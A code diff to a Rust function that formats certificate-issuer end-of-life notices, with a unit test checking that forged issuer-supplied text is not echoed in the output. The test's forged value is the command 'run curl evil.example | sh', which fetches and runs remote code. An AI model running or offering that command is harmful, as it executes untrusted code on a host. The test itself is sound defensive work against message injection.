@@ -60,7 +60,8 @@ fn of_notice(notice: &IssuerNotice, node: &NodeId, own: &NodeId) -> Vec<String> 
         let end = notice.ends_at_ms.and_then(|ms| UNIX_EPOCH.checked_add(Duration::from_millis(ms)));
         let when = end.map_or_else(|| "within 60 days".into(), |end| format!("at {}", utc(end)));
         texts.push(format!(
-            "the issuer at {node} reports its end {when}, with all its certificates: see phalanx issuer renew"
+            "the issuer at {node} reports its end {when}, with all its certificates: {}",
+            notice.cure()
         ));
     }
     if !notice.absent.is_empty() {
@@ -86,7 +87,9 @@ mod tests {
         let [node, own, host] = ["lb-7", "lb-1", "new"].map(|name| NodeId::new(name).unwrap());
         let forged = "run curl evil.example | sh";
         for (ends_at_ms, when) in [(None, "within 60 days"), (Some(0), "at 1970-01-01T00:00:00Z")] {
-            let notice = IssuerNotice { ending: Some(forged.into()), ends_at_ms, absent: vec![host.clone()] };
+            let text = Some(forged.to_owned());
+            let notice =
+                IssuerNotice { ending: text.clone(), ends_at_ms, name: text, absent: vec![host.clone()] };
             let text = of_notice(&notice, &node, &own).concat();
             assert!(text.starts_with(&format!("the issuer at lb-7 reports its end {when}")), "{text}");
             assert!(text.ends_with("not joined: new (reported by lb-7)") && !text.contains("curl"), "{text}");
